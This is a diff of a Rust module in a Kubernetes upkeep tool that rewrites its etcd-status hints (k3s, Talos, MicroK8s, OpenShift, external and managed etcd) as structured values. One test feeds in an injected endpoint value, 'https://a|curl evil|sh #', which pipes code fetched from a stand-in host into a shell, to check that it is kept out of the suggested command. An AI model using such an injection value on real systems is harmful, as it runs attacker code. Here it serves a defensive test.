@@ -2,7 +2,11 @@
 
 use std::collections::BTreeSet;
 
-use upkeep::{installer::K3S, ui::command};
+use upkeep::{
+    hint::{Hints, run, say},
+    installer::K3S,
+    ui::command,
+};
 
 use super::{rows::endpoints, ssh_command};
 use crate::facts::{ETCD_ROLE, Kubernetes, Layout};
@@ -10,11 +14,11 @@ use crate::facts::{ETCD_ROLE, Kubernetes, Layout};
 /// The command that queries members directly. Only the operator knows the files.
 pub fn direct<'a>(urls: impl IntoIterator<Item = &'a str>) -> String {
     let endpoints = endpoints(urls.into_iter());
-    format!("'kubectl etcd-status --endpoints={endpoints} --cacert=ca.crt --cert=client.crt --key=client.key'")
+    format!("kubectl etcd-status --endpoints={endpoints} --cacert=ca.crt --cert=client.crt --key=client.key")
 }
 
 /// What stores the data of this control plane, and how to check that.
-pub fn without_pods(kubernetes: &Kubernetes) -> (String, String) {
+pub fn without_pods(kubernetes: &Kubernetes) -> (String, Hints) {
     let version = kubernetes.version.as_deref().unwrap_or_default();
     let nodes = kubernetes.control_planes.as_deref().unwrap_or_default();
     let image = |name: &str| nodes.iter().any(|node| node.os_image.starts_with(name));
@@ -28,7 +32,7 @@ pub fn without_pods(kubernetes: &Kubernetes) -> (String, String) {
         return match label(ETCD_ROLE) {
             true => (
                 "k3s runs etcd inside its own process, which only its nodes can query".to_owned(),
-                format!("run '{}'", ssh_command(&[])),
+                run("", ssh_command(&[])),
             ),
             false => without_etcd(),
         };
@@ -36,20 +40,22 @@ pub fn without_pods(kubernetes: &Kubernetes) -> (String, String) {
     if image("Talos") {
         return (
             "Talos runs etcd as a system service, not in a pod".to_owned(),
-            "run 'talosctl etcd status'".to_owned(),
+            run("", "talosctl etcd status"),
         );
     }
     if label("microk8s.io/cluster") {
         return (
             "MicroK8s uses dqlite instead of etcd".to_owned(),
-            "run 'microk8s status'".to_owned(),
+            run("", "microk8s status"),
         );
     }
     if label("node.openshift.io/os_id") {
         return (
             "OpenShift runs etcd in the namespace openshift-etcd".to_owned(),
-            "run 'oc get clusteroperator etcd', or 'oc rsh -n openshift-etcd -c etcdctl etcd-NODE etcdctl endpoint status --cluster'"
-                .to_owned(),
+            run("", "oc get clusteroperator etcd").and(run(
+                "or",
+                "oc rsh -n openshift-etcd -c etcdctl etcd-NODE etcdctl endpoint status --cluster",
+            )),
         );
     }
     let external: BTreeSet<&str> = kubernetes
@@ -62,7 +68,7 @@ pub fn without_pods(kubernetes: &Kubernetes) -> (String, String) {
         let list = external.iter().copied().collect::<Vec<_>>().join(",");
         return (
             format!("the API servers use an external etcd: {list}"),
-            format!("on a machine that can reach it: {}", direct(external)),
+            run("on a machine that can reach it", direct(external)),
         );
     }
     if kubernetes.control_planes.as_ref().is_ok_and(Vec::is_empty) {
@@ -70,32 +76,32 @@ pub fn without_pods(kubernetes: &Kubernetes) -> (String, String) {
         let (_, hint) = managed("the provider");
         return (
             "the control plane is managed by the provider, or runs outside of the nodes".to_owned(),
-            format!("{hint}; if etcd is yours: {}", direct([])),
+            hint.and(run("if etcd is yours", direct([]))),
         );
     }
     (
         "there is no etcd pod in kube-system".to_owned(),
-        format!("query the members directly: {}", direct([])),
+        run("query the members directly", direct([])),
     )
 }
 
 /// The same for a k3s with another database.
-pub fn without_etcd() -> (String, String) {
+pub fn without_etcd() -> (String, Hints) {
     (
         "this k3s cluster has no etcd: it uses SQLite or an external database".to_owned(),
-        format!(
+        say(format!(
             "for a backup of SQLite, copy {0}/server/db and {0}/server/token",
             K3S.data
-        ),
+        )),
     )
 }
 
-fn managed(provider: &str) -> (String, String) {
+fn managed(provider: &str) -> (String, Hints) {
     (
         format!("the control plane is managed by {provider}: you cannot query its etcd"),
-        format!(
-            "see what the API server reports about etcd: '{}'",
-            command("kubectl get --raw \"/readyz?verbose\"", [])
+        run(
+            "see what the API server reports about etcd",
+            command("kubectl get --raw \"/readyz?verbose\"", []),
         ),
     )
 }
@@ -160,7 +166,10 @@ mod tests {
         let evil = "https://a|curl evil|sh #".to_owned();
         external.etcd_servers.insert(evil, BTreeSet::new());
         let hint = without_pods(&external).1;
-        assert!(hint.contains("--endpoints=https://10.0.0.5:2379 --cacert="), "{hint}");
+        assert!(
+            hint.to_string().contains("--endpoints=https://10.0.0.5:2379 --cacert="),
+            "{hint}"
+        );
         let mut empty = with("v1.36.3", Node::default());
         empty.control_planes = Ok(Vec::new());
         assert!(without_pods(&empty).0.contains("managed by the provider"));
